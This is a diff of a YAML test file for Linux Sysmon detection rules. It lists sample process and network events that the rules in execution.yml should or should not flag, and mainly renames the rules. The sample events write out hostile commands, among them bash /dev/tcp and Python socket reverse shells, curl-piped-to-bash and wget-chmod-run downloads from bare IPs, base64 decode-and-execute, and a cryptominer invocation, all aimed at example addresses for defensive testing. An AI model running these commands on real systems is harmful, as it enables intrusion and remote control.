@@ -1,5 +1,5 @@
-# What the rules of execution.yml have to match, and what they must leave alone.
-- rule: Service looked around on its host
+# Events that the rules in execution.yml must match, and events that they must not match.
+- rule: 'Possible web shell: discovery command run by a Linux service'
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/whoami, CommandLine: whoami,
     User: www-data, ParentImage: /usr/bin/dash}
@@ -17,7 +17,7 @@
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/id, CommandLine: id
       -u postgres, User: postgres}
 
-- rule: Service started a shell that downloads or reaches outside
+- rule: Linux service spawned a download or network command
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/dash, CommandLine: 'sh
       -c wget http://192.0.2.7/x -O /tmp/x; chmod +x /tmp/x', User: www-data, ParentImage: /usr/sbin/apache2}
@@ -29,7 +29,7 @@
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/bash, CommandLine: 'bash
       -c curl -o /tmp/a https://example.org/a', User: alice}
 
-- rule: Shell handed to another machine
+- rule: Linux reverse shell
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/bash, CommandLine: bash
       -c bash -i >& /dev/tcp/192.0.2.7/443 0>&1, User: root}
@@ -51,7 +51,7 @@
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/socat, CommandLine: 'socat
       tcp-listen:80,fork tcp:10.0.0.2:80', User: root}
 
-- rule: Interpreter with network code on its command line
+- rule: Reverse shell through a script interpreter
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/python3.11, CommandLine: 'python3
       -c import socket,subprocess,os;s=socket.socket();s.connect(("192.0.2.7",443));os.dup2(s.fileno(),0)',
@@ -67,7 +67,7 @@
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/perl, CommandLine: perl
       -e print 1, User: root}
 
-- rule: Shell connected to a host outside
+- rule: 'Possible reverse shell: shell connected to a public address'
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 3, Computer: web1, Image: /usr/bin/bash, User: root,
     SourceIp: 10.1.2.3, SourcePort: 40000, DestinationIp: 203.0.113.9, DestinationPort: 443}
@@ -77,7 +77,7 @@
   - {Channel: Linux-Sysmon/Operational, EventID: 3, Computer: web1, Image: /usr/bin/curl, User: root,
     SourceIp: 10.1.2.3, SourcePort: 40000, DestinationIp: 203.0.113.9, DestinationPort: 443}
 
-- rule: Terminal made for a shell without one
+- rule: Shell upgraded to an interactive TTY
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/python3.11, CommandLine: python3
       -c import pty; pty.spawn('/bin/bash'), User: www-data}
@@ -87,7 +87,7 @@
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/script, CommandLine: script
       build.log, User: root}
 
-- rule: Decoded text run as commands
+- rule: Encoded command decoded and executed on Linux
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/bash, CommandLine: bash
       -c echo f0VMRg | base64 -d > /tmp/x; chmod +x /tmp/x; /tmp/x, User: root}
@@ -103,7 +103,7 @@
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/base64, CommandLine: base64
       -d secret.txt, User: root}
 
-- rule: Download from a bare address run as commands
+- rule: Script from an IP address piped to a shell
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/bash, CommandLine: 'bash
       -c curl -fsSL http://203.0.113.9/x.sh | bash', User: root}
@@ -113,7 +113,7 @@
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/bash, CommandLine: 'bash
       -c curl http://10.0.0.5/join.sh | sh', User: root}
 
-- rule: Downloaded into a hidden or volatile folder
+- rule: Download to a hidden directory or shared memory
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/wget, CommandLine: 'wget
       -q http://203.0.113.9/k -O /dev/shm/k', User: root}
@@ -123,7 +123,7 @@
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/curl, CommandLine: 'curl
       -o /tmp/a.deb https://example.org/a.deb', User: root}
 
-- rule: Download made executable and started
+- rule: File downloaded, made executable and run
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/bash, CommandLine: 'bash
       -c cd /tmp; wget http://203.0.113.9/m.x86; chmod 777 m.x86; ./m.x86', User: root}
@@ -132,7 +132,7 @@
       -c curl -Lo /usr/local/bin/kubectl https://dl.example/kubectl && chmod +x /usr/local/bin/kubectl',
     User: root}
 
-- rule: Program run from memory or a hidden temporary folder
+- rule: Execution from shared memory or a hidden temporary directory
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /dev/shm/kdevtmpfsi, CommandLine: /dev/shm/kdevtmpfsi,
     User: root}
@@ -146,7 +146,7 @@
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /tmp/.mount_Viewer1/AppRun,
     CommandLine: /tmp/.mount_Viewer1/AppRun, User: root}
 
-- rule: Program run from a temporary folder
+- rule: Execution from /tmp or /var/tmp
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /tmp/x, CommandLine: /tmp/x,
     User: root}
@@ -158,7 +158,7 @@
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /tmp/go-build123/b001/a.test,
     CommandLine: /tmp/go-build123/b001/a.test, User: root}
 
-- rule: Program without a file
+- rule: Fileless execution on Linux
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: '/memfd:a (deleted)', CommandLine: '[kworker/1:0]',
     User: root}
@@ -172,7 +172,7 @@
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/sbin/sshd (deleted),
     CommandLine: /usr/sbin/sshd -D -R, User: root}
 
-- rule: Mining of cryptocurrency
+- rule: Cryptominer executed on Linux
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /var/tmp/a, CommandLine: './a
       -o stratum+tcp://pool.example:3333 -u x', User: root}
